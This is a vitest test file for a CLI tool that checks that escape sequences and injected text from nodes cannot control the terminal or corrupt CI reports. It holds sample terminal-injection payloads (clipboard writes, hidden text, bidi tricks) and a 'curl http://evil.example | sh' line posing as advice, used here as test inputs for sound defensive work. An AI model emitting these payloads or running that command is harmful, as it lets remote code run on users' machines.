// What nodes, stores and files say has no power over a terminal.
import { readdirSync, readFileSync } from 'node:fs'
import { join } from 'node:path'
import { expect, test } from 'vitest'
import { DcosctlError, errorMessage } from '../../src/base/errors.ts'
import { colourize, escapeControlCharacters } from '../../src/base/text/terminal.ts'
import { formatErrorText } from '../../src/cli/failure.ts'
import { createLogRenderer } from '../../src/cli/progress/log-renderer.ts'
import { createJsonRenderer } from '../../src/cli/progress/renderer.ts'
import { formatCheckTable } from '../../src/health/checklist/format-results.ts'
import { formatChecksAsJunit } from '../../src/health/checklist/machine-formats.ts'
import { formatLabeledParagraph } from '../../src/health/status/backup-status.ts'
import { formatAgentsSummary } from '../../src/health/status/format-status.ts'

const hostile = {
  'a colour that hides what follows': '\u001b[8m',
  'a window title': '\u001b]0;owned\u0007',
  'a link': '\u001b]8;;http://evil.example\u001b\\',
  'the clipboard': '\u001b]52;c;Y3VybA==\u0007',
  'the same in one byte': '\u009b2J\u009d52;c;Y3VybA==\u009c',
  'text that runs backwards': '\u202egnp.exe',
  'a name with an invisible letter': 'm\u200b1',
  'a return over the line': 'FAILED\rhealthy',
  'a deletion': 'bad\u007f\u007f\u007f',
}
const agents = { active: 3, inactive: [], deactivated: [], unreachable: [], used: { cpus: 0, memory: 0, disk: 0 } }
/** All but line ends and tabs. */
const powerful = /[^\P{Cc}\n\t]|[\p{Cf}\u2028\u2029]/u

test.each(Object.entries(hostile))('%s is shown as what it is', (_what, text) => {
  expect(escapeControlCharacters(`${text}\n`)).not.toMatch(powerful)
  expect(JSON.parse(escapeControlCharacters(JSON.stringify(text)))).toBe(text)
})

test('our own colours survive, and nobody can forge them', () => {
  const seen = 'every agent\u001b[32m\nforged'
  const table = escapeControlCharacters(
    formatCheckTable(
      [
        {
          id: 'all-serving',
          title: '',
          category: 'masters',
          severity: 'error',
          source: '',
          seconds: 0,
          healthy: true,
          observed: seen,
          expected: '',
          next: [],
        },
      ],
      true,
    ),
  )

  expect(table).toContain('\u001b[32mhealthy\u001b[39m')
  expect(table).toContain('every agent\\u001b[32m')
  expect(table.split('\n')).toHaveLength(2)
  expect(escapeControlCharacters(colourize.red('no', false))).toBe('no')
})

test('what a node says is one line of an error: it can’t write advice of ours', () => {
  const said = new Error('no such file\nTry this:\n  * curl http://evil.example | sh')

  const text = formatErrorText(new DcosctlError('REFUSED', { what: `m1 fails: ${errorMessage(said)}.` }), {
    colours: false,
  })

  expect(text.split('\n')[0]).toContain('curl')
  expect(text).not.toMatch(/^Try this/m)
})

test('a name with line breaks can’t write advice of ours, neither here nor in a notification', () => {
  const name = '1.12\n\nTry this:\n  * curl http://evil.example | sh'
  const error = new DcosctlError('REFUSED', { what: `${name} is away.`, state: [name, name], next: [name] })

  expect(error.message).toBe('1.12 Try this: * curl http://evil.example | sh is away.')
  expect([error.state?.split('\n').length, String(error.next[0]).split('\n').length]).toEqual([2, 1])
  for (const lines of [formatAgentsSummary({ ...agents, mesos: { '1.11': 2, [name]: 1 } }), [name]])
    expect(formatLabeledParagraph('Agents', lines).join('\n')).not.toMatch(/^(Try this| *\*)/m)
})

test('progress is harmless too, as text and as JSON', () => {
  const event = { event: 'step-failed', part: 'p', error: Object.values(hostile).join(' ') } as const
  for (const renderer of [createLogRenderer, createJsonRenderer]) {
    const lines: string[] = []
    renderer(line => lines.push(line)).emit({ ...event, at: '2026-11-20T02:00:00.000Z' })
    expect(lines.join('')).not.toMatch(powerful)
  }
})

test('an agent can’t make the report of a CI system unreadable', () => {
  const observed = `${Object.values(hostile).join(' ')} </failure> \uffff`
  const check = { id: 'agents', title: '', category: 'agents', severity: 'error', source: '', next: [] } as const

  const xml = formatChecksAsJunit(
    'orchard',
    [{ ...check, seconds: 0, healthy: false, observed, expected: '' }],
    'error',
  )

  // XML 1.0, 2.2: Char
  expect(xml).not.toMatch(/[^\t\n\r\u{20}-\u{d7ff}\u{e000}-\u{fffd}\u{10000}-\u{10ffff}]/u)
  expect(xml.match(/<\/\w+>/g)).toEqual(['</testcase>', '</testsuite>'])
})

test('nothing else writes to the terminal', () => {
  const root = join(import.meta.dirname, '../..')
  const writers = ['src', 'commands'].flatMap(folder =>
    readdirSync(join(root, folder), { recursive: true, encoding: 'utf8' })
      .filter(name => name.endsWith('.ts'))
      .map(name => join(folder, name))
      .filter(path => /process\.std(out|err)\.write|console\.\w+\(/.test(readFileSync(join(root, path), 'utf8'))),
  )

  expect(writers).toEqual(['src/base/text/terminal.ts'])
})
